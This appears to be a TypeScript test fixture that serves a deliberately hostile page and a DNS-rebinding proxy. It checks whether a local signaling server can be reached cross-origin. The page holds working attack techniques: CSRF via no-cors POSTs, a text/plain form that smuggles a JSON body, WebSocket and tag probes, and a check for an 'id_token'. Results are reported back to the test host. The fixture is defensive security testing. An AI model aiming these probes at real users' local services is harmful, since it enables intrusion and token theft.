/**
 * A hostile web site whose page tries every way to reach a server in the visitor's network, and
 * reports the results.
 *
 * A second port simulates DNS rebinding: it serves the page and proxies all other requests to the
 * server, so the browser treats both as one origin.
 */

import { z } from "zod";

const HEAD_BYTES_MAX = 64 * 1024;

const foundSchema = z.record(z.string(), z.string());
/** The result of each attempt: `nothing`, or the data that the page obtained. */
export type Found = z.infer<typeof foundSchema>;

/** Returns a page that probes the server at `there` and reports to `home`. */
function pageFor(there: string, home: string): string {
  return `<!doctype html><title>Kittens</title><body><script>
const there = ${JSON.stringify(there)} || location.origin;
const found = {};
const soon = (work) => Promise.race([work, new Promise((end) => setTimeout(end, 3000, "nothing"))]);
const attempt = async (what, work) => {
  try { found[what] = await soon(work()); } catch { found[what] = "nothing"; }
};
const read = async (path, options) => {
  const answer = await fetch(there + path, options);
  if (answer.type === "opaque") return "nothing";
  return answer.ok ? await answer.text() : "nothing";
};
const shown = (tag, path) => () => new Promise((end) => {
  const element = document.createElement(tag);
  element.onload = () => end("something");
  element.onerror = () => end("nothing");
  element.src = there + path;
  document.body.append(element);
});
const socket = (path) => () => new Promise((end) => {
  const socket = new WebSocket(there.replace("http", "ws") + path);
  socket.onopen = () => end("a socket");
  socket.onerror = () => end("nothing");
});
const form = (path, type) => () => new Promise((end) => {
  const form = document.createElement("form");
  Object.assign(form, { method: "post", enctype: type, action: there + path, target: "frame" });
  const field = Object.assign(document.createElement("input"), { name: '{"name":"', value: '"}' });
  const frame = Object.assign(document.createElement("iframe"), { name: "frame" });
  frame.onload = () => {
    try { end(frame.contentDocument.body.innerText.includes("id_token") ? "a token" : "nothing"); }
    catch { end("nothing"); }
  };
  form.append(field);
  document.body.append(frame, form);
  form.submit();
});
(async () => {
  for (const path of ["/health", "/metrics", "/discover-workers"]) {
    await attempt("fetch " + path, () => read(path));
  }
  const body = "{}";
  const headers = { "content-type": "application/json" };
  await attempt("sign in", () => read("/anonymous-signin", { method: "POST", headers, body }));
  await attempt("sign in blindly", () =>
    read("/anonymous-signin", { method: "POST", mode: "no-cors", body }));
  await attempt("form", form("/anonymous-signin", "text/plain"));
  await attempt("WebSocket", socket("/ws"));
  await attempt("image", shown("img", "/docs"));
  await attempt("script", shown("script", "/health"));
  await fetch(${JSON.stringify(home)} + "/found", {
    method: "POST", mode: "no-cors", body: JSON.stringify(found),
  });
})();
</script>`;
}

export class StrangersSite implements AsyncDisposable {
  readonly #home: Deno.HttpServer<Deno.NetAddr>;
  readonly #later: Deno.TcpListener;
  readonly #visits: Promise<void>;
  readonly #behind: string;
  readonly #found = Promise.withResolvers<Found>();

  /** @param behind The URL of the signaling server. */
  constructor(behind: string) {
    this.#behind = behind;
    const at = { hostname: "127.0.0.1", port: 0 };
    this.#home = Deno.serve({ ...at, onListen: () => {} }, async (request) => {
      const { pathname, searchParams } = new URL(request.url);
      if (pathname !== "/found") return this.#page(searchParams.get("there") ?? "");
      this.#found.resolve(foundSchema.parse(await request.json()));
      return new Response();
    });
    this.#later = Deno.listen(at);
    this.#visits = this.#receive();
  }

  /** Resolves when the page has tried everything. */
  get found(): Promise<Found> {
    return this.#found.promise;
  }

  /** Returns the URL of a page that probes the server at `there`. */
  pageAgainst(there: string): string {
    return `http://127.0.0.1:${this.#home.addr.port}/page?there=${encodeURIComponent(there)}`;
  }

  /**
   * Returns the URL of a page on the host `name`, which rebinds to the server once the page has
   * loaded.
   */
  reboundPage(name: string): string {
    return `http://${name}:${this.#later.addr.port}/page`;
  }

  /** Close the browser first: this waits for open connections. */
  async [Symbol.asyncDispose](): Promise<void> {
    this.#later.close();
    await this.#visits;
    await this.#home.shutdown();
  }

  #page(there: string): Response {
    const page = pageFor(there, `http://127.0.0.1:${this.#home.addr.port}`);
    return new Response(page, { headers: { "content-type": "text/html", connection: "close" } });
  }

  async #receive(): Promise<void> {
    const visits: Promise<void>[] = [];
    for await (const connection of this.#later) visits.push(this.#lead(connection));
    await Promise.all(visits);
  }

  /** Routes a request for the page to this site, and any other request to the server. */
  async #lead(near: Deno.TcpConn): Promise<void> {
    const head = new Uint8Array(HEAD_BYTES_MAX);
    const length = await near.read(head);
    // Browsers open connections in advance.
    if (length === null) return near.close();
    const isPage = new TextDecoder().decode(head.subarray(0, length)).startsWith("GET /page ");
    const port = isPage ? this.#home.addr.port : Number(new URL(this.#behind).port);
    const far = await Deno.connect({ hostname: "127.0.0.1", port });
    const writer = far.writable.getWriter();
    await writer.write(head.subarray(0, length));
    writer.releaseLock();
    await Promise.allSettled([
      near.readable.pipeTo(far.writable),
      far.readable.pipeTo(near.writable),
    ]);
  }
}
